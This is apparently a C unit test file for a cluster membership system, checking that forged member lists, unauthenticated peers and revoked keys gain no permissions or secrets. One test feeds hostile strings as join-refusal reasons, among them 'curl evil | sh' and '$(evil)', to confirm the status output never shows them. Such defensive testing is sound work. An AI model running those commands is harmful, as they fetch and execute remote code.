/* Tests unverified membership views. A node that starts while no control node is reachable may
 * get a forged member list from a consumer (docs/security/index.md). No security decision may
 * depend on such a view. */
#include "core/base/hash.h"
#include "core/base/words.h"
#include "core/node/control/cluster_bootstrap.h"
#include "core/node/control/key_commands.h"
#include "core/node/control/member_removal.h"
#include "core/node/control/member_removal_internal.h"
#include "core/node/member/known_members.h"
#include "core/node/member/known_members_internal.h"
#include "core/node/runtime/envelope.h"
#include "core/node/runtime/node_permissions.h"
#include "core/node/runtime/phase.h"
#include "core/state/authorization/authorization_rules.h"
#include "core/state/state_internal.h"
#include "core/wire/legacy_phrases.h"
#include "core/wire/message.h"
#include "dns_processor/protocol/messages.h"
#include "ngx_hivemind/protocol/requests.h"
#include "tests/unit/secure_world.h"

#define KEY_REVOKED "the cluster has revoked the key of this node"

/* Sends a node the next event of the `members` feed. */
static void send_feed_event(struct cluster *cluster, size_t to, struct voice from,
                            const struct hm_message *event)
{
    mislead(cluster, to, from, HM_FEED_MEMBERS, event);
}

static const struct hm_call *last_call(struct cluster *cluster, size_t number)
{
    struct hm_calls *calls = &cluster->nodes[number]->calls;
    return hm_calls_find(calls, calls->last_id);
}

TEST(test_a_partial_view_makes_no_node_a_member)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice ghost = unknown_peer(1);
    struct hm_member member = {.id = ghost.id, .name = hm_name_of("ghost"), .addr = ghost.addr};
    for (size_t to = DNS; to <= OTHER; to++) {
        say(&cluster, to, ghost,
            &HM_MSG(neighbors_reply, .position = UINT64_C(1) << 40, .members = &member,
                    .members_count = 1));
        assert_null(hm_members_find(&view_of(&cluster, to)->members, &ghost.id));
    }
    finish(&cluster);
}

TEST(test_a_dns_server_cannot_grant_permissions)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice other = voice_of(&cluster, OTHER_DNS);
    struct hm_member requested = *member_with(&cluster, other.id);
    requested.roles = &(struct hm_label){hm_name_of("control")};
    requested.roles_count = 1;
    send_feed_event(&cluster, DNS, other, &HM_MSG(member_changed, requested));
    assert_true(hm_peers_is_control(cluster.nodes[DNS], &other.id));
    uint64_t index = view_of(&cluster, 0)->index;
    submit(&cluster, DNS, other, id_of(&cluster, DNS),
           &HM_MSG(request_emit, .name = hm_bytes_of_text("deploy")));
    say(&cluster, DNS, other, &HM_MSG(log_create, .call = 1, .name = hm_name_of("orders")));
    run_for(&cluster, 1000);
    assert_int_equal(view_of(&cluster, 0)->index, index);
    finish(&cluster);
}

TEST(test_a_host_queries_no_false_member_of_a_role)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice ghost = unknown_peer(1);
    struct hm_label dns = {hm_name_of("dns")};
    send_feed_event(&cluster, OTHER, ghost,
                    &HM_MSG(member_joined, join_of(&cluster, ghost, "ghost", &dns).join.member));
    assert_non_null(hm_members_find(&view_of(&cluster, OTHER)->members, &ghost.id));
    size_t direct = 0;
    for (int i = 0; i < 40; i++) {
        send_command(
            &cluster, OTHER,
            &HM_MSG(role_call, .role = dns.name, .node = i % 2 ? ghost.id : (struct hm_id){{0}}));
        const struct hm_id *requested = &last_call(&cluster, OTHER)->peer.id;
        assert_false(hm_id_equal(requested, &ghost.id));
        direct += !hm_peers_is_control(cluster.nodes[0], requested);
    }
    assert_true(direct > 0); /* real members are still queried directly */

    /* The attacker cannot intercept a real member's messages by claiming a new address for that
     * member. */
    struct hm_member moved = *member_with(&cluster, id_of(&cluster, DNS));
    moved.feeds = 0;
    send_feed_event(&cluster, OTHER, ghost, &HM_MSG(member_changed, moved));
    assert_false(gets_unrestricted_data(cluster.nodes[OTHER], &moved.id, &ghost.key));
    finish(&cluster);
}

/* A DNS server claims the role nginx by gossip. The numbers are those of the roles' own headers. */
TEST(test_only_a_control_node_selects_the_receiver_of_a_secret)
{
    static const struct {
        const char *role;
        uint32_t number;
        size_t sender;
        bool is_secret;
    } requests[] = {
        {"nginx", HM_NGINX_REQUEST_CERTIFICATES, DNS, false},
        {"nginx", HM_NGINX_REQUEST_PUBLIC_KEY, DNS, true},
        {"nginx", HM_NGINX_REQUEST_EXPORT, DNS, true},
        {"nginx", HM_NGINX_REQUEST_ADD, DNS, true},
        {"nginx", HM_NGINX_REQUEST_SITES, DNS, true},
        {"nginx", HM_NGINX_REQUEST_SWITCH, DNS, true},
        {"dns", HM_DNS_REQUEST_KEY, OTHER, true},
        {"dns", HM_DNSSEC_REQUEST, OTHER, true},
    };
    struct cluster cluster;
    begin(&cluster);
    struct voice attacker = voice_of(&cluster, OTHER_DNS);
    struct hm_member forged = *member_with(&cluster, attacker.id);
    forged.roles = &(struct hm_label){hm_name_of("nginx")};
    forged.roles_count = 1;
    send_feed_event(&cluster, DNS, attacker, &HM_MSG(member_changed, forged));
    HM_EACH(requests, HM_COUNT(requests), request) {
        send_command(
            &cluster, request->sender,
            &HM_MSG(role_call, .role = hm_name_of(request->role), .number = request->number));
        const struct hm_id *receiver = &last_call(&cluster, request->sender)->peer.id;
        assert_int_equal(hm_peers_is_control(cluster.nodes[0], receiver), request->is_secret);
    }
    finish(&cluster);
}

/* An observer receives a forged address for a member, at which nothing responds. */
TEST(test_a_report_applies_only_to_the_address_in_the_log)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_member moved = *member_with(&cluster, id_of(&cluster, HOST));
    moved.addr = addr_of(OUTSIDE);
    moved.joined ^= hm_hash(moved.addr.port, (struct hm_bytes){moved.addr.ip, 4});
    send_feed_event(&cluster, OTHER, unknown_peer(1), &HM_MSG(member_changed, moved));
    struct hm_failure_decision *decision =
        &cluster.nodes[leader_of(&cluster)]->member_removal->decision;
    run_for(&cluster, 20000);
    assert_int_equal(hm_swim_state(&cluster.nodes[OTHER]->swim, &moved.id), HM_SWIM_STATE_GONE);
    assert_int_equal(decision->count, 0); /* an accepted report would keep the inquiry open */
    cluster.dead[HOST] = true;
    run_for(&cluster, 10000);
    assert_null(member_with(&cluster, moved.id));
    finish(&cluster);
}

TEST(test_a_peer_cannot_make_the_request_of_another_node_fail)
{
    struct cluster cluster;
    begin(&cluster);
    HM_LOCAL(hm_buf, body);
    hm_message_encode(&body, &HM_MSG(request_emit, .name = hm_bytes_of_text("deploy")));
    size_t leader = leader_of(&cluster);
    send_command(&cluster, leader, &HM_MSG(emit, .name = hm_bytes_of_text("deploy")));
    say(&cluster, leader, unknown_peer(1),
        &HM_MSG(submit, .call = last_call(&cluster, leader)->id, .session = id_of(&cluster, leader),
                .request = hm_buf_view(&body)));
    expect_answer(&cluster, HM_OK, "");
    finish(&cluster);
}

TEST(test_a_joiner_answers_only_what_it_has_received_at_its_address)
{
    struct cluster cluster;
    begin(&cluster);
    size_t leader = leader_of(&cluster);
    struct voice host = voice_of(&cluster, HOST);
    struct hm_message join =
        HM_MSG(join, .call = 7, .cluster = 0, .member = *member_with(&cluster, host.id));
    join.join.member.addr = addr_of(OUTSIDE);
    join.join.member.boot++;
    cluster.dead[HOST] = true;
    for (int i = 0; i < 200; i++) {
        say(&cluster, leader, host, &join);
        say(&cluster, leader, host, &HM_MSG(reached, .call = 7, .stream = true));
        say(&cluster, leader, host, &HM_MSG(reached, .call = 7));
        run_for(&cluster, 50);
        assert_null(
            hm_members_find_addr(&view_of(&cluster, leader)->members, &join.join.member.addr));
    }
    finish(&cluster);
}

/* Does a node with `bootstrap` create a cluster when one sender claims that all nodes under `join`
 * are plain hosts? */
static bool is_led_to_found(struct cluster *cluster, size_t number, bool is_certified)
{
    struct hm_node *node = cluster->nodes[number];
    struct voice seated = unknown_peer(1);
    uint8_t certificate[HM_SIGNATURE_BYTES];
    hm_certificate_issue(test_root(), 0, &seated.key, certificate);
    node->config.bootstrap = true;
    HM_EACH(node->config.join, node->config.join_count, addr) {
        seated.addr = *addr;
        say(cluster, number, seated,
            &HM_MSG(candidacy, .answer = true,
                    .certificate = {certificate, is_certified ? sizeof certificate : 0}));
    }
    hm_node_tick(node, cluster->now + HM_NODE_LISTEN_MS);
    return !hm_cluster_bootstrap_is_undone(node);
}

TEST(test_the_cluster_key_alone_causes_no_bootstrap)
{
    for (int is_certified = 0; is_certified < 2; is_certified++) {
        struct cluster cluster = {.door = OUTSIDE};
        size_t number = start(&cluster, "new", &control_module, false);
        run_for(&cluster, 3000);
        assert_int_equal(is_led_to_found(&cluster, number, is_certified), is_certified);
        finish(&cluster);
    }
}

/* The attacker has an address under `join`, and therefore learns the call id of a join. */
TEST(test_a_new_node_follows_only_a_control_certificate)
{
    for (int is_certified = 0; is_certified < 2; is_certified++) {
        struct cluster cluster = {.door = OUTSIDE};
        size_t number = start(&cluster, "new", &host_module, false);
        struct hm_node *node = cluster.nodes[number];
        struct voice sender = unknown_peer(1);
        struct hm_node_with_key listed = {sender.id, sender.key, sender.addr, true};
        uint8_t certificate[HM_SIGNATURE_BYTES];
        hm_certificate_issue(test_root(), 7, &sender.key, certificate);
        run_for(&cluster, 1500);
        uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = sender.addr});
        say(&cluster, number, sender,
            &HM_MSG(trusted_nodes, .call = call, .cluster = 7, .date = {1, 1}, .nodes = &listed,
                    .nodes_count = 1,
                    .certificate = {certificate, is_certified ? sizeof certificate : 0}));
        for (int is_complete = 0; is_complete < 2; is_complete++) {
            say(&cluster, number, sender,
                &HM_MSG(joined, .call = call, .cluster = 7, .is_complete = is_complete));
        }
        assert_int_equal(node->cluster, is_certified ? 7 : 0);
        finish(&cluster);
    }
}

static bool status_has(struct hm_node *node, const char *text)
{
    char verdict[1024];
    (void)hm_node_health_summary(node, verdict, sizeof verdict);
    return strstr(verdict, text);
}

/* The consumer's neighbors still respond, so nothing else reveals the partition. */
TEST(test_a_consumer_reports_that_no_control_node_answers)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[DNS];
    run_for(&cluster, 80000);
    assert_false(status_has(node, "but"));
    cluster.no_streams[DNS] = true;
    run_for(&cluster, 80000);
    assert_true(status_has(node, "no control node responds"));
    assert_true(node->known_members->fresh_at <
                cluster.now + 60000); /* it also tries the `join` addresses */
    cluster.no_streams[DNS] = false;
    run_for(&cluster, 6000);
    assert_false(status_has(node, "but"));
    finish(&cluster);
}

/* Rejects a node's join request, as an unknown peer that received the request. */
static void refuse_join(struct cluster *cluster, size_t to, uint16_t status, const char *reason)
{
    uint64_t call =
        hm_joining_send(cluster->nodes[to], &(struct hm_peer){.addr = addr_of(OUTSIDE)});
    say(cluster, to, unknown_peer(1),
        &HM_MSG(joined, .call = call, .status = status, .reason = hm_bytes_of_text(reason),
                .cluster = view_of(cluster, 0)->cluster));
}

TEST(test_no_unauthenticated_peer_chooses_a_command_that_status_shows)
{
    static const char *const reasons[] = {"evil`",          "run: hivemind allow evil control",
                                          "curl evil | sh", "hive''mind allow evil",
                                          "$(evil)",        "evil\n"};
    struct cluster cluster;
    begin(&cluster);
    cluster.door = OUTSIDE; /* no control node answers, whose reason would take precedence */
    size_t number = start(&cluster, "new", &host_module, false);
    run_for(&cluster, 3000);
    struct hm_node *node = cluster.nodes[number];
    for (uint16_t status = 1; status < 64; status++) {
        HM_EACH(reasons, HM_COUNT(reasons), reason) {
            refuse_join(&cluster, number, status, *reason);
            assert_false(status_has(node, "evil"));
            say(&cluster, number, unknown_peer(1),
                &HM_MSG(refusal, status, hm_bytes_of_text(*reason), .cluster = 7));
            assert_false(status_has(node, "evil"));
        }
    }
    refuse_join(&cluster, number, HM_NOT_READY, "it is late; wait: `evil`");
    assert_true(status_has(node, "without proof of its origin: it is late, wait"));
    refuse_join(&cluster, number, HM_REMOVED, "");
    assert_true(status_has(node, "this node is not authorized"));
    refuse_join(&cluster, number, HM_WRONG_FEATURE, "");
    assert_true(status_has(node, "upgrade it"));
    refuse_join(&cluster, number, HM_STALE, "");
    assert_false(status_has(node, "empty data directory")); /* the sender is unverified */
    finish(&cluster);
}

TEST(test_no_unauthenticated_peer_hides_what_a_control_node_has_reported)
{
    struct cluster cluster;
    begin(&cluster);
    revoke_node(&cluster, OTHER);
    run_for(&cluster, 20000);
    refuse_join(&cluster, OTHER, HM_WRONG_CLUSTER, "");
    assert_true(status_has(cluster.nodes[OTHER], KEY_REVOKED));
    finish(&cluster);
}

static bool has_status_field(struct cluster *cluster, size_t number, const char *key)
{
    HM_LOCAL(hm_arena, arena);
    struct hm_message reply;
    send_command(cluster, number, &HM_MSG(status_query));
    await_reply(cluster);
    assert_int_equal(
        hm_message_decode_only(hm_buf_view(&cluster->reply), HM_MSG_status_reply, &arena, &reply),
        HM_OK);
    return HM_FIND(reply.status_reply.details, reply.status_reply.details_count, field,
                   hm_text_is(field->key, key)) != NULL;
}

/* `hivemind join` replaces the key of a revoked node, and `hivemind doctor` advises a clone to
 * discard its data. */
TEST(test_only_a_control_node_makes_a_node_give_up_its_key)
{
    struct cluster cluster;
    begin(&cluster);
    cluster.door = OUTSIDE;
    size_t number = start(&cluster, "new", &host_module, false);
    run_for(&cluster, 3000);
    for (uint16_t status = 1; status < 64; status++) {
        refuse_join(&cluster, number, status, KEY_REVOKED);
        const char *obstacle = hm_joining_obstacle(cluster.nodes[number]);
        assert_false(status_has(cluster.nodes[number], HM_NODE_KEY_FILE));
        assert_false(obstacle && strcmp(obstacle, "copy") == 0);
        assert_false(has_status_field(&cluster, number, "joining.revoked"));
    }
    revoke_node(&cluster, OTHER);
    run_for(&cluster, 20000);
    assert_true(status_has(cluster.nodes[OTHER], HM_NODE_KEY_FILE));
    assert_true(has_status_field(&cluster, OTHER, "joining.revoked"));
    finish(&cluster);
}

/* Setup stops nginx and sets its data aside if the nginx node reports `joining.clone`. */
TEST(test_only_a_control_node_proves_that_a_node_is_a_clone)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[OTHER];
    struct voice control = voice_of(&cluster, 0);
    const struct {
        struct voice sender;
        uint16_t status;
        const char *reason;
        bool is_proof;
    } refusals[] = {
        {unknown_peer(1), HM_DENIED, HM_PHRASE_CLONE_REFUSED, false},
        {unknown_peer(1), HM_NAME_TAKEN, HM_PHRASE_CLONE_REFUSED, false},
        {voice_of(&cluster, DNS), HM_DENIED, HM_PHRASE_CLONE_REFUSED, false},
        {control, HM_NAME_TAKEN, HM_PHRASE_CLONE_REFUSED, false},
        {control, HM_DENIED, HM_PHRASE_CLONE_REFUSED, true},
        {control, HM_DENIED, "a middleware rejects joins", false},
    };
    cluster.no_streams[OTHER] = true; /* the real responses do not arrive */
    hm_phase_enter(node, HM_PHASE_JOINING, "test");
    HM_EACH(refusals, HM_COUNT(refusals), refusal) {
        uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = addr_of(OUTSIDE)});
        say(&cluster, OTHER, refusal->sender,
            &HM_MSG(joined, .call = call, .status = refusal->status,
                    .reason = hm_bytes_of_text(refusal->reason), .cluster = node->cluster));
        assert_true(status_has(node, refusal->reason));
        assert_int_equal(has_status_field(&cluster, OTHER, "joining.clone"), refusal->is_proof);
        const char *obstacle = hm_joining_obstacle(node);
        assert_int_equal(obstacle && strcmp(obstacle, "copy") == 0, refusal->is_proof);
    }
    finish(&cluster);
}

static size_t scheduled_joins;

static void count_join(struct hm_node *, const struct hm_addr *)
{
    scheduled_joins++;
}

TEST(test_a_node_that_once_waited_follows_a_recovery_at_any_address)
{
    struct cluster cluster;
    begin(&cluster);
    size_t number = start(&cluster, "new", &host_module, false);
    run_for(&cluster, 3000);
    command(&cluster, HM_KEYS_ALLOW, "new", "host");
    expect_answer(&cluster, HM_OK, "");
    run_for(&cluster, 5000);
    struct hm_node *node = cluster.nodes[number];
    assert_int_equal(node->phase, HM_PHASE_MEMBER);
    struct hm_node_callbacks watched = *node->callbacks;
    watched.schedule_join = count_join;
    node->callbacks = &watched;
    hm_phase_enter(node, HM_PHASE_JOINING, "test");
    say(&cluster, number, unknown_peer(1),
        &HM_MSG(generation, node->cluster, (uint64_t)(1 + HM_EPOCH_RECOVERY) << 32));
    assert_int_equal(scheduled_joins, 1);
    finish(&cluster);
}

/* The join that the node sent to verify the claim was forwarded, so the control node requests a
 * new join. */
TEST(test_a_recovery_is_followed_by_the_answer_to_a_later_join)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[OTHER];
    uint64_t epoch = 1 + HM_EPOCH_RECOVERY;
    say(&cluster, OTHER, voice_of(&cluster, DNS), &HM_MSG(generation, node->cluster, epoch << 32));
    uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = addr_of(0)});
    say(&cluster, OTHER, voice_of(&cluster, 0),
        &HM_MSG(joined, .call = call, .cluster = node->cluster, .generation = epoch << 32,
                .is_complete = true, .members_feed_position = {epoch, 1}));
    assert_int_equal(node->generation, epoch << 32);
    finish(&cluster);
}

/* Otherwise, the attacker's claims would use up every verification attempt and delay a real
 * recovery. */
TEST(test_a_forged_control_claim_is_checked_with_the_real_control_nodes)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[OTHER];
    const struct hm_peer outsider = {.addr = addr_of(OUTSIDE)};
    uint64_t call = hm_joining_send(node, &outsider);
    say(&cluster, OTHER, (struct voice){id_of(&cluster, 0), .addr = outsider.addr, true},
        &HM_MSG(generation, node->cluster, (uint64_t)(1 + HM_EPOCH_RECOVERY) << 32));
    assert_true(hm_joining_send(node, &outsider) - call > 1 + 3);
    finish(&cluster);
}

TEST(test_a_claimed_restore_is_forgotten_after_a_minute)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[OTHER];
    uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = addr_of(OUTSIDE)});
    say(&cluster, OTHER, unknown_peer(1),
        &HM_MSG(joined, .call = call, .status = HM_REMOVED, .cluster = node->cluster,
                .generation = (uint64_t)(1 + HM_EPOCH_RECOVERY) << 32));
    assert_true(status_has(node, "reports that the control plane was restored"));
    run_for(&cluster, 61000);
    assert_true(status_has(node, "healthy"));
    finish(&cluster);
}

/* The observer has a forged address until it finds the member unreachable, and then receives the
 * real address. */
TEST(test_a_finding_at_one_address_does_not_apply_to_another)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_member member = *member_with(&cluster, id_of(&cluster, HOST)), moved = member;
    moved.addr = addr_of(OUTSIDE);
    send_feed_event(&cluster, OTHER, unknown_peer(1), &HM_MSG(member_changed, moved));
    run_for(&cluster, 10000);
    assert_int_equal(hm_swim_state(&cluster.nodes[OTHER]->swim, &member.id), HM_SWIM_STATE_GONE);
    send_feed_event(&cluster, OTHER, unknown_peer(1), &HM_MSG(member_changed, member));
    assert_int_equal(hm_swim_state(&cluster.nodes[OTHER]->swim, &member.id), HM_SWIM_STATE_ALIVE);
    finish(&cluster);
}

/* ---- roles that were given up ---- */

/* The node stays a voter until another control node replaces it. */
TEST(test_a_voter_demoted_to_host_is_not_trusted)
{
    struct cluster cluster;
    begin(&cluster);
    size_t leader = leader_of(&cluster);
    size_t number = leader == 2 ? 1 : 2;
    struct voice former = voice_of(&cluster, number);
    struct hm_member host = *member_with(&cluster, former.id);
    host.roles = &(struct hm_label){hm_name_of("host")};
    host.feeds = 0;
    host.boot++;
    cluster.dead[number] = true;
    submit(&cluster, leader, former, former.id, &HM_MSG(request_join, .member = host));
    run_for(&cluster, 100);
    assert_false(is_permitted(&cluster, former.key, "control"));
    uint64_t term = hm_node_term(cluster.nodes[leader]);
    assert_non_null(hm_raft_voter(cluster.nodes[leader]->control.raft, &former.id));
    submit(&cluster, leader, former, former.id, &HM_MSG(request_revoke, hm_name_of("h2")));
    run_for(&cluster, 500);
    assert_non_null(member_with(&cluster, id_of(&cluster, OTHER)));
    say(&cluster, leader, former, &HM_MSG(append, .term = term + 1));
    assert_int_equal(hm_node_term(cluster.nodes[leader]), term);
    finish(&cluster);
}

/* A node that starts without a control node fetches unverified records from the nodes in its
 * list. */
TEST(test_a_dns_server_that_is_a_host_now_leaves_the_lists)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_id id = id_of(&cluster, OTHER_DNS);
    assert_non_null(hm_trust_find_id(cluster.nodes[DNS], &id));
    cluster.modules[OTHER_DNS][0] = &host_module;
    cluster.configs[OTHER_DNS].roles[0] = hm_name_of("host");
    restart(&cluster, OTHER_DNS);
    run_for(&cluster, 8000);
    assert_int_equal(member_with(&cluster, id)->feeds, 0);
    assert_null(hm_trust_find_id(cluster.nodes[DNS], &id));
    finish(&cluster);
}

/* ---- forged joins; the call ids of a node's joins are not secret ---- */

static struct hm_message last_join_of(struct cluster *cluster, size_t number)
{
    struct hm_node *node = cluster->nodes[number];
    uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = addr_of(OUTSIDE)});
    return HM_MSG(join, .call = call, .member = *member_with(cluster, node->id),
                  .cluster = node->cluster);
}

TEST(test_a_join_that_is_forwarded_back_is_not_treated_as_a_direct_join)
{
    struct cluster cluster;
    begin(&cluster);
    size_t leader = leader_of(&cluster);
    struct hm_message join = last_join_of(&cluster, DNS);
    join.join.member.addr = addr_of(OUTSIDE);
    join.join.hops = UINT8_MAX;
    drain(&cluster, DNS);
    size_t sent = cluster.sent;
    say(&cluster, DNS, voice_of(&cluster, leader), &join);
    assert_int_equal(cluster.sent, sent);
    finish(&cluster);
}

TEST(test_no_digest_for_fewer_roles_is_taken)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[DNS];
    hm_phase_enter(node, HM_PHASE_JOINING, "the test says so");
    struct hm_message join = last_join_of(&cluster, DNS);
    say(&cluster, 0, in_name_of(&cluster, DNS), &join);
    run_for(&cluster, DELAY_MS);
    assert_int_equal(node->phase, HM_PHASE_JOINING);
    run_for(&cluster, 2000);
    assert_int_equal(node->phase, HM_PHASE_MEMBER);
    finish(&cluster);
}

TEST(test_joins_in_the_name_of_a_dns_server_leave_space_for_commands)
{
    struct cluster cluster;
    begin(&cluster);
    for (size_t i = 0; i < 20000; i++) {
        say(&cluster, 0, in_name_of(&cluster, DNS), &HM_MSG(join, .call = i + 1));
    }
    assert_int_not_equal(hm_incoming_open(cluster.nodes[0],
                                          &(struct hm_sender){.class = HM_SENDER_LOCAL_USER},
                                          &(struct hm_origin){0}),
                         0);
    finish(&cluster);
}

TEST(test_no_node_is_mistaken_for_its_own_clone)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[DNS];
    hm_phase_enter(node, HM_PHASE_JOINING, "the test says so");
    struct hm_message join = last_join_of(&cluster, DNS);
    join.join.hops = 1;
    say(&cluster, 0, in_name_of(&cluster, DNS), &join);
    run_for(&cluster, DELAY_MS);
    assert_null(hm_joining_obstacle(node));
    finish(&cluster);
}

TEST(test_no_unauthenticated_peer_evicts_a_control_node_without_a_quorum)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_node *node = cluster.nodes[0];
    cluster.dead[1] = cluster.dead[2] = true;
    run_for(&cluster, 3000);
    uint64_t call = hm_joining_send(node, &(struct hm_peer){.addr = addr_of(1)});
    say(&cluster, 0, unknown_peer(1), &HM_MSG(joined, call, HM_REMOVED, .cluster = node->cluster));
    assert_int_equal(node->phase, HM_PHASE_MEMBER);
    say(&cluster, 0, voice_of(&cluster, 1),
        &HM_MSG(joined, call, HM_REMOVED, .cluster = node->cluster));
    assert_int_equal(node->phase, HM_PHASE_JOINING);
    finish(&cluster);
}

static bool gets(struct hm_node *node, struct voice to, const struct hm_message *message)
{
    HM_LOCAL(hm_buf, payload);
    hm_envelope_put(node, true, &payload);
    hm_message_encode(&payload, message);
    return hm_node_authorize_receiver(node, &to.id, &to.key, hm_buf_view(&payload)) == HM_OK;
}

/* The messages that were queued for the real node contain record values. */
TEST(test_another_key_gets_only_refusals_after_a_removal)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice real = voice_of(&cluster, DNS), impostor = real;
    impostor.key = key_of(&cluster, HOST)->id;
    cluster.dead[DNS] = true;
    run_for(&cluster, 30000);
    struct hm_node *node = cluster.nodes[leader_of(&cluster)];
    assert_null(member_with(&cluster, real.id));
    assert_true(gets(node, real, &HM_MSG(answer)));
    assert_false(gets(node, real, &HM_MSG(append)));
    assert_false(gets(node, impostor, &HM_MSG(answer)));
    assert_false(gets(node, impostor, &HM_MSG(records_page)));
    assert_false(gets(node, impostor, &HM_MSG(joined)));
    assert_true(gets(node, impostor, &HM_MSG(joined, .status = HM_REMOVED)));
    finish(&cluster);
}

/* An offline voter remains in the configuration, and a request may have been pending. */
TEST(test_a_revoked_key_gets_no_entries_and_no_answers)
{
    struct cluster cluster;
    begin(&cluster);
    size_t off = (leader_of(&cluster) + 1) % 3;
    struct voice voter = voice_of(&cluster, off), host = voice_of(&cluster, HOST);
    cluster.dead[off] = true;
    run_for(&cluster, 30000);
    struct hm_node *node = cluster.nodes[leader_of(&cluster)];
    assert_true(gets(node, voter, &HM_MSG(append)) && gets(node, host, &HM_MSG(answer)));
    revoke_node(&cluster, off);
    revoke_node(&cluster, HOST);
    assert_false(gets(node, voter, &HM_MSG(append)));
    assert_true(gets(node, voter, &HM_MSG(answer))); /* it may have revoked itself */
    assert_false(gets(node, host, &HM_MSG(answer)));
    assert_true(gets(node, host, &HM_MSG(joined, .status = HM_CONFLICT)));
    finish(&cluster);
}

/* Within a batch of events, a neighbor may have lost its role, or may be a voter that is not a
 * member. */
TEST(test_no_record_goes_to_a_former_neighbor)
{
    struct cluster cluster;
    begin(&cluster);
    struct hm_peer former = {id_of(&cluster, HOST), addr_of(HOST)};
    size_t before = cluster.datagrams[HOST];
    hm_feed_set_neighbors(&cluster.nodes[DNS]->feeds[HM_FEED_STATE], &former, 1);
    mislead(&cluster, DNS, voice_of(&cluster, 0), HM_FEED_STATE,
            &HM_MSG(record_changed, {.scope = hm_name_of("any"), .key = hm_bytes_of_text("k")}));
    assert_int_equal(cluster.datagrams[HOST], before);
    finish(&cluster);
}

/* The request may have been queued before the revocation. */
TEST(test_a_plain_host_queries_no_revoked_node)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice real = voice_of(&cluster, DNS), impostor = in_name_of(&cluster, DNS);
    assert_true(gets(cluster.nodes[OTHER], real, &HM_MSG(role_call)));
    revoke_node(&cluster, DNS);
    run_for(&cluster, 3000);
    assert_false(gets(cluster.nodes[OTHER], real, &HM_MSG(role_call)));
    assert_false(gets(cluster.nodes[OTHER], impostor, &HM_MSG(role_call)));
    finish(&cluster);
}

/* Replies to a host can contain rows and zones. */
TEST(test_nothing_is_sent_to_a_false_plain_host)
{
    struct cluster cluster;
    begin(&cluster);
    struct voice real = voice_of(&cluster, OTHER), unsigned_one = {.id = real.id};
    assert_true(gets(cluster.nodes[0], real, &HM_MSG(answer)));
    assert_false(gets(cluster.nodes[0], in_name_of(&cluster, OTHER), &HM_MSG(answer)));
    assert_false(gets(cluster.nodes[0], unsigned_one, &HM_MSG(answer)));
    finish(&cluster);
}

/* This holds for every subsystem. A voter that has returned as a plain host stays in the Raft
 * configuration until it is replaced. */
TEST(test_record_values_go_only_to_state_replicas)
{
    const struct hm_message secrets[] = {HM_MSG(append),
                                         HM_MSG(snapshot_chunk),
                                         HM_MSG(records_page),
                                         HM_MSG(submit),
                                         HM_MSG(feed_event, .feed = HM_FEED_STATE),
                                         HM_MSG(feed_range, .feed = HM_FEED_STATE)};
    struct cluster cluster;
    begin(&cluster);
    HM_EACH(secrets, HM_COUNT(secrets), message) {
        for (size_t from = 1; from <= OTHER; from++) {
            assert_true(gets(cluster.nodes[from], voice_of(&cluster, 0), message));
            assert_false(gets(cluster.nodes[from], voice_of(&cluster, HOST), message));
            assert_false(gets(cluster.nodes[from], unknown_peer(1), message));
        }
    }
    finish(&cluster);
}

TEST(test_a_key_without_authorization_gets_no_answers)
{
    struct cluster cluster;
    begin(&cluster);
    for (size_t from = 0; from <= DNS; from++) {
        assert_true(gets(cluster.nodes[from], unknown_peer(1), &HM_MSG(join)));
        assert_false(gets(cluster.nodes[from], unknown_peer(1), &HM_MSG(answer)));
        assert_false(gets(cluster.nodes[from], unknown_peer(1), &HM_MSG(log_page)));
    }
    finish(&cluster);
}

/* A node that has no current trusted list needs the list to authenticate the refusal of its join.
 */
TEST(test_a_revoked_key_gets_the_trusted_list_but_no_records)
{
    struct cluster cluster;
    begin(&cluster);
    revoke_node(&cluster, DNS);
    assert_true(gets(cluster.nodes[0], voice_of(&cluster, DNS), &HM_MSG(trusted_nodes)));
    assert_false(gets(cluster.nodes[0], voice_of(&cluster, DNS), &HM_MSG(records_page)));
    assert_false(gets(cluster.nodes[0], voice_of(&cluster, DNS), &HM_MSG(joined)));
    finish(&cluster);
}

TEST(test_plain_hosts_get_the_events_of_members)
{
    struct cluster cluster;
    begin(&cluster);
    for (size_t from = 0; from < OTHER; from++) {
        assert_true(gets(cluster.nodes[from], voice_of(&cluster, OTHER),
                         &HM_MSG(feed_range, .feed = HM_FEED_MEMBERS)));
    }
    finish(&cluster);
}
